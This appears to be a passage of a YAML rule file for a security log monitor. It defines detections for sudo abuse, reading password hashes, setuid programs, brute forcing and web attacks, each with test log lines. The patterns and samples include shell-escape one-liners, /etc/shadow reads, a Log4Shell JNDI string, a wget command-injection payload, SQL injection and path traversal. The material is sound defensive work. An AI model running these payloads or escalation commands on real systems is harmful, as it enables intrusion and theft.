          - '<86>Dec  1 10:00:00 web-1 useradd[700]: new user: name=alice, UID=1002, GID=0, home=/home/alice, shell=/bin/bash'
          - "<86>Dec  1 10:01:00 web-1 usermod[703]: change user 'bob' UID from '0' to '1002'"
        alarms: []

  - id: short-lived-account
    version: 1
    title: An account of the domain was made and removed within an hour
    description: >-
      Intruders remove the accounts that they used. Event 4720 says who made it; look at the logins of both accounts in this hour.
    severity: medium
    attack: [T1136.002, T1070]
    where: event.dataset == windows.security
    key: [destination.user.name]
    sequence:
      - where: event.action == user_added
      - where: event.action == user_removed
    window_seconds: 3600
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:07.123Z","event":{"code":"4720","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4720","event_data":{"SubjectUserName":"bob","TargetUserName":"mallory"}}}
          - >-
            {"@timestamp":"2026-12-01T10:40:07.123Z","event":{"code":"4726","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4726","event_data":{"SubjectUserName":"bob","TargetUserName":"mallory"}}}
        alarms: [mallory]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:07.123Z","event":{"code":"4720","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4720","event_data":{"SubjectUserName":"bob","TargetUserName":"carol"}}}
          - >-
            {"@timestamp":"2026-12-01T10:40:07.123Z","event":{"code":"4726","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4726","event_data":{"SubjectUserName":"bob","TargetUserName":"dave"}}}
        alarms: []

  - id: sudo-not-allowed
    version: 1
    title: Somebody without the right to it used sudo
    description: >-
      The account is not in the sudoers file, so either its owner is new here, or somebody else uses it. Ask the owner.
    severity: medium
    attack: [T1548.003]
    where: event.dataset == sudo and event.outcome == failure and event.reason like ("*not in sudoers*", "*command not allowed*")
    key: [host.name, user.name]
    close_seconds: 86400
    examples:
      - lines:
          - '<85>Dec  1 10:00:07 web-1 sudo:      bob : user NOT in sudoers ; TTY=pts/1 ; PWD=/home/bob ; USER=root ; COMMAND=/bin/cat /etc/shadow'
          - '<85>Dec  1 10:00:17 web-1 sudo:      bob : user NOT in sudoers ; TTY=pts/1 ; PWD=/home/bob ; USER=root ; COMMAND=/bin/bash'
        alarms: [web-1 bob]
      - lines:
          - '<85>Dec  1 10:00:07 web-1 sudo:    alice : 1 incorrect password attempt ; TTY=pts/1 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  1 10:00:17 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
        alarms: []

  - id: sudo-password-guessing
    version: 1
    title: Somebody guesses the password of an account that may use sudo
    description: >-
      Who sits at this session does not know the password of its own account. End the session and ask the owner.
    severity: high
    attack: [T1110.001, T1548.003]
    where: event.dataset == sudo and event.outcome == failure and event.reason == "3 incorrect password attempts"
    key: [host.name, user.name]
    threshold: 3
    window_seconds: 900
    examples:
      - lines:
          - repeat: 3
            every_seconds: 30
            line: '<85>Dec  1 10:00:07 web-1 sudo:    alice : 3 incorrect password attempts ; TTY=pts/1 ; PWD=/home/alice ; USER=root ; COMMAND=/bin/bash'
        alarms: [web-1 alice]
      - lines:
          - repeat: 5
            every_seconds: 600
            line: '<85>Dec  1 10:00:07 web-1 sudo:    alice : 3 incorrect password attempts ; TTY=pts/1 ; PWD=/home/alice ; USER=root ; COMMAND=/bin/bash'
        alarms: []

  - id: sudo-shell-escape
    version: 1
    title: A shell was started out of a program that sudo allows
    description: >-
      Editors, find, tar and others can start a shell, which then has the rights of root without the rules of sudo. Look at what this session
      did next, and take the program out of the sudoers file.
    severity: high
    attack: [T1548.003]
    where: >-
      event.dataset == sudo and event.outcome == success and destination.user.name == root and process.command_line like (
      "*/find * -exec /bin/sh*", "*/find * -exec /bin/bash*", "*/find * -exec sh*", "*/find * -exec bash*", "*vi* -c *:!*sh*",
      "*awk *BEGIN*system(*sh*", "*/tar *--checkpoint-action=exec*", "*/less *!/bin/*sh*", "*python* -c *pty.spawn*", "*python* -c *os.system(*sh*",
      "*perl -e *exec *sh*", "*ruby -e *exec *sh*", "*/env /bin/sh", "*/env /bin/bash", "*/nmap --interactive*", "*/nmap --script=/tmp/*",
      "*/gdb *-ex *!sh*", "*/socat *exec:*sh*", "*/nc * -e /bin/*sh*")
    key: [host.name, user.name]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/find . -exec /bin/sh ; -quit'
          - "<85>Dec  1 10:00:01 web-2 sudo:      bob : TTY=pts/0 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/vim -c :!/bin/sh"
        alarms: [web-1 alice, web-2 bob]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/find /var/tmp -name x.sh -exec rm {} ;'
          - '<85>Dec  1 10:00:02 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/vim /etc/bash.bashrc'
          - '<85>Dec  1 10:00:03 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/bin/bash'
        alarms: []

  - id: passwords-read
    version: 1
    title: The file with the hashes of all passwords was read or copied
    description: >-
      Whoever has /etc/shadow can guess the passwords elsewhere, without limit. If it was not you, change all passwords of this host.
    severity: high
    attack: [T1003.008]
    where: >-
      event.dataset == sudo and event.outcome == success and process.command_line like ("*/cat */etc/shadow*", "*/cp */etc/shadow*",
      "*/less */etc/shadow*", "*/more */etc/shadow*", "*/head */etc/shadow*", "*/tail */etc/shadow*", "*/scp */etc/shadow*",
      "*/base64 */etc/shadow*", "*/xxd */etc/shadow*", "*/unshadow *", "*/grep * /etc/shadow*")
    key: [host.name, user.name]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /etc/shadow'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/ls -l /etc/shadow'
          - '<85>Dec  1 10:00:02 web-1 sudo:      bob : user NOT in sudoers ; TTY=pts/1 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/cat /etc/shadow'
        alarms: []

  - id: sudoers-written
    version: 1
    title: The rules of sudo were changed without visudo
    description: >-
      A line in sudoers makes an account administrator, without a change of groups. Look into /etc/sudoers.d for new files.
    severity: medium
    attack: [T1548.003]
    where: >-
      event.dataset == sudo and event.outcome == success and process.command_line like ("*/tee */etc/sudoers*", "*/cp * /etc/sudoers*",
      "*/mv * /etc/sudoers*", "*/sed -i* /etc/sudoers*", "*sh -c *>*/etc/sudoers*", "*/install * /etc/sudoers*")
    key: [host.name, user.name]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/tee -a /etc/sudoers.d/90-alice'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/sbin/visudo'
          - '<85>Dec  1 10:00:02 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /etc/sudoers'
        alarms: []

  - id: root-program-made
    version: 1
    title: A program was marked to run with the rights of root for everybody
    description: >-
      With such a program any account can become root again later. Find it with: find / -perm -4000 -newermt yesterday
    severity: high
    attack: [T1548.001]
    where: >-
      event.dataset == sudo and event.outcome == success and (process.command_line matches "/chmod ([+ugoa=]*[+=][rwx]*s|[0-7]?[4-7][0-7][0-7][0-7]) "
      or process.command_line like "*/setcap cap_setuid*")
    key: [host.name, user.name]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod u+s /tmp/bash'
          - '<85>Dec  1 10:00:01 web-2 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 4755 /var/tmp/x'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 755 /usr/local/bin/backup'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 0644 /etc/motd'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod u+x /srv/users'
        alarms: []

  - id: first-sudo
    version: 1
    title: An account used sudo on this host for the first time
    description: >-
      The same few people administer a host. A new name is a new colleague, or an account that somebody else uses.
    severity: low
    attack: [T1078.003]
    where: event.dataset == sudo and event.action == command and event.outcome == success and destination.user.name == root
    key: [host.name]
    first_seen: user.name
    learn_seconds: 1209600
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - '<85>Nov  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  1 10:10:01 web-1 sudo:      bob : TTY=pts/0 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/id'
        alarms: [web-1]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  2 10:10:01 web-1 sudo:      bob : TTY=pts/0 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/id'
        alarms: []

  - id: root-password-guessing
    version: 1
    title: Somebody on the host guesses the password of root
    description: >-
      An account on this host tries to become root with su. End its session, and ask its owner.
    severity: high
    attack: [T1110.001]
    where: event.action == switch_user and event.outcome == failure and destination.user.name == root
    key: [host.name, user.name]
    threshold: 5
    window_seconds: 600
    examples:
      - lines:
          - repeat: 5
            every_seconds: 15
            line: '<37>Dec  1 10:00:00 web-1 su[812]: FAILED SU (to root) bob on pts/1'
        alarms: [web-1 bob]
      - lines:
          - repeat: 4
            every_seconds: 15
            line: '<37>Dec  1 10:00:00 web-1 su[812]: FAILED SU (to root) bob on pts/1'
          - '<37>Dec  1 10:02:00 web-1 su[812]: (to root) bob on pts/1'
        alarms: []

  # ssh-bruteforce.yaml
  - id: ssh-bruteforce
    # Increase it when the meaning changes, because it is part of an alarm's identity.
    version: 2
    title: Five or more failed logins from one address within a minute
    description: >-
      A program guesses passwords, as on every machine that the internet can reach. Look for a login from this address that succeeded; if there
      is none, block the address and switch passwords off for sshd.
    severity: high
    attack: [T1110.001]
    # same_attempt marks lines about an attempt that another line already reports (for example PAM in addition to sshd).
    # Any visitor can forge lines in the error log of nginx, so they must not block anybody: guessing-at-nginx counts them.
    where: >-
      event.category == authentication and event.action == login and event.outcome == failure
      and not tags has same_attempt and not event.dataset == nginx.error
    key: [source.ip]
    threshold: 5
    window_seconds: 60
    reaction: # "massif rules show ssh-bruteforce" gives you the rule, to switch the reaction on.
      deny: source.ip
      for: 1h
      mode: simulated
    examples:
      - lines:
          - repeat: 5
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for root from 203.0.113.9 port 4000{n} ssh2'
        alarms: [203.0.113.9]
      - lines: # Four in each minute.
          - repeat: 12
            every_seconds: 15
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from 192.0.2.7 port 4000{n} ssh2'
        alarms: []
      - lines: # sshd and PAM write a line each about one attempt.
          - repeat: 4
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from 192.0.2.7 port 4000{n} ssh2'
          - repeat: 4
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: pam_unix(sshd:auth): authentication failure; logname= uid=0 euid=0 tty=ssh ruser= rhost=192.0.2.7  user=alice'
        alarms: []
      - lines:
          - repeat: 5
            line: '2026/12/01 10:00:00 [error] 5#5: *1 user "admin": password mismatch, client: 203.0.113.9, server: _, request: "GET / HTTP/1.1"'
        alarms: []

  # web.yaml
  - id: web-file-read
    version: 1
    title: A web server answered a request for a file outside of the site
    description: >-
      The request asked for a file such as /etc/passwd, and the server did not refuse it. Send the same request yourself: if you see the file,
      take the application off the network.
    severity: high
    attack: [T1190, T1083]
    where: >-
      event.category == web and http.response.status_code in (200, 206) and (
      url.path like ("*/etc/passwd*", "*/etc/shadow*", "*win.ini*", "*/proc/self/*", "*%2e%2e%2f*%2e%2e*", "*..%2f..%2f*", "*/../../*", "*%252e%252e*")
      or url.query like ("*/etc/passwd*", "*etc%2fpasswd*", "*/etc/shadow*", "*win.ini*", "*/proc/self/*", "*../../..*", "*..%2f..%2f*",
      "*%252e%252e*", "*php://filter*"))
    key: [source.ip]
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /view?page=../../../../etc/passwd HTTP/1.1" 200 1612 "-" "curl/8.5.0"'
        alarms: [203.0.113.9]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /view?page=../../../../etc/passwd HTTP/1.1" 404 153 "-" "curl/8.5.0"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /docs/etc/password-rules HTTP/1.1" 200 153 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-sql-injection
    version: 1
    title: A web application answered several requests with parts of SQL
    description: >-
      Somebody tries to read the database through a form or an address. Find the application in the path, and look at its log for errors of the
      database.
    severity: high
    attack: [T1190]
    where: >-
      event.category == web and http.response.status_code in (200, 500) and url.query like ("*union*select*", "*information_schema*",
      "*sleep(*)*", "*benchmark(*)*", "*waitfor*delay*", "*pg_sleep*", "*'*or*'1'='1*", "*%27*or*%271%27*", "*extractvalue(*", "*xp_cmdshell*",
      "*order%20by%20*--*", "*order+by+*--*")
    key: [source.ip]
    threshold: 3
    window_seconds: 300
    examples:
      - lines:
          - repeat: 3
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /item?id=1%20UNION%20ALL%20SELECT%20{n},user,3-- HTTP/1.1" 200 612 "-" "sqlmap/1.8"'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 9
            line: '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /search?q=trade+union+{n} HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
          - repeat: 9
            line: '<190>Dec  1 10:01:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:01:00 +0000] "GET /item?id=1%20UNION%20ALL%20SELECT%20{n} HTTP/1.1" 403 153 "-" "sqlmap/1.8"'
        alarms: []

  - id: web-command-injection
    version: 1
    title: A web server answered a request with a command for its shell
    description: >-
      The request tries to run a program on the server. Look for processes and files of the account of the web server that are younger than the
      request.
    severity: high
    attack: [T1190, T1059.004]
    where: >-
      event.category == web and http.response.status_code in (200, 500) and (
      url.query like ("*;wget*http*", "*;curl*http*", "*|wget*http*", "*|curl*http*", "*%3bwget*", "*%3bcurl*", "*%7cwget*", "*%7ccurl*", "*$(wget*", "*$(curl*",
      "*`wget*", "*`curl*", "*;cat%20/etc*", "*;cat+/etc*", "*|cat%20/etc*", "*$(id)*", "*allow_url_include*auto_prepend_file*", "*/bin/sh*", "*/bin/bash*")
      or url.path like ("*/bin/sh", "*/bin/bash", "*cmd.exe*"))
    key: [source.ip]
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /ping.cgi?host=192.0.2.1;wget+http://203.0.113.9/x HTTP/1.1" 200 612 "-" "-"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.10 - - [01/Dec/2026:10:00:00 +0000] "POST /cgi-bin/.%2e/.%2e/bin/sh HTTP/1.1" 200 612 "-" "-"'
        alarms: [203.0.113.9, 203.0.113.10]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /ping.cgi?host=192.0.2.1;wget+http://203.0.113.9/x HTTP/1.1" 404 153 "-" "-"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /search?q=how+to+use+curl HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-log4shell
    version: 1
    title: A web server answered a request that makes Log4j load a program
    description: >-
      Old versions of Log4j run what such a text names. Look for connections of this server to the address in the request.
    severity: high
    attack: [T1190]
    where: >-
      event.category == web and http.response.status_code < 400 and (user_agent.original like ("*${jndi:*", "*${${*") or url.path like ("*${jndi:*", "*$%7bjndi:*")
      or url.query like ("*${jndi:*", "*$%7bjndi:*", "*%24%7bjndi*") or http.request.referrer like "*${jndi:*")
    key: [source.ip]
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET / HTTP/1.1" 200 612 "-" "${jndi:ldap://203.0.113.9:1389/a}"'
        alarms: [203.0.113.9]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /x HTTP/1.1" 404 153 "-" "${jndi:ldap://203.0.113.9:1389/a}"'
        alarms: []

  - id: web-secrets-read
    version: 1
    title: A web server handed out a file with passwords or source code
    description: >-
      The file should not be in the directory of the site. Look at it, change every password in it, and remove it. A server that answers every
      path with a page makes this alarm too.
    severity: high
    attack: [T1552.001, T1190]
    where: >-
      event.category == web and http.request.method == GET and http.response.status_code == 200 and url.path like ("*/.env", "*/.env.local", "*/.env.production",
      "*/.git/config", "*/.git/HEAD", "*/.aws/credentials", "*/.ssh/id_*", "*/wp-config.php.*", "*/wp-config.php~", "*/.htpasswd", "*/id_rsa",
      "*/database.sql", "*/dump.sql", "*/backup.sql*", "*/.svn/entries", "*/.docker/config.json")
    key: [host.name?, url.path]
    close_seconds: 86400
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /.env HTTP/1.1" 200 612 "-" "curl/8.5.0"'
        alarms: [web-1 /.env]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /.env HTTP/1.1" 404 153 "-" "curl/8.5.0"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /blog/git/config HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-shell
    version: 1
    title: A program in a directory for uploads was called
    description: >-
      Files that visitors upload must never run. Somebody has probably placed a program there that gives him a shell: look at the file, and who
      uploaded it.
    severity: critical
    attack: [T1505.003]
    where: >-
      event.category == web and http.response.status_code == 200 and url.path matches
      "(?i)/(uploads?|uploaded|userfiles|avatars?)/([^?]*/)?[^/?]+[.](php[0-9]?|phtml|phar|jspx?|aspx?|ashx|cgi)$"
    key: [host.name?, url.path]
    close_seconds: 86400
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "POST /wp-content/uploads/2026/12/a.php HTTP/1.1" 200 612 "-" "-"'
        alarms: [web-1 /wp-content/uploads/2026/12/a.php]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /wp-content/uploads/2026/12/a.png HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "POST /uploads/a.php HTTP/1.1" 403 153 "-" "-"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /index.php HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-login-guessing
    version: 1
    title: One address sent a login form very many times
    description: >-
      A program guesses passwords of a web application. Look into the log of the application for a login that succeeded, and limit the attempts.
    severity: medium
    attack: [T1110.001]
    where: >-
      event.category == web and http.request.method == POST and url.path in (/login, /login/, /signin, /wp-login.php, /user/login,
      /users/sign_in, /accounts/login/, /admin/login, /admin/login/, /administrator/index.php, /api/login, /auth/login)
    key: [source.ip]
    threshold: 60
    window_seconds: 300
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 60
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "POST /wp-login.php HTTP/1.1" 200 4700 "-" "Mozilla/5.0"'
        alarms: [203.0.113.9]
      - lines: # People of one office behind one address.
          - repeat: 59
            every_seconds: 20
            line: '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "POST /login HTTP/1.1" 302 0 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-attack-tool
    version: 1
    title: A web server answers the requests of a tool that looks for weaknesses
    description: >-
      The tool found many pages that exist, so it is not only passing by. If nobody ordered a test, block the address and look at what it found.
    severity: low
    attack: [T1595.002]
    where: >-
      event.category == web and http.response.status_code == 200 and user_agent.original like ("*sqlmap*", "*nikto*", "*nuclei*", "*gobuster*", "*ffuf*",
      "*wpscan*", "*dirbuster*", "*feroxbuster*", "*acunetix*", "*nessus*", "*openvas*", "*w3af*", "*arachni*", "*hydra*")
    key: [source.ip]
    threshold: 20
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 20
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /page{n} HTTP/1.1" 200 4700 "-" "feroxbuster/2.10.1"'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 90
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /page{n} HTTP/1.1" 404 153 "-" "feroxbuster/2.10.1"'
        alarms: []
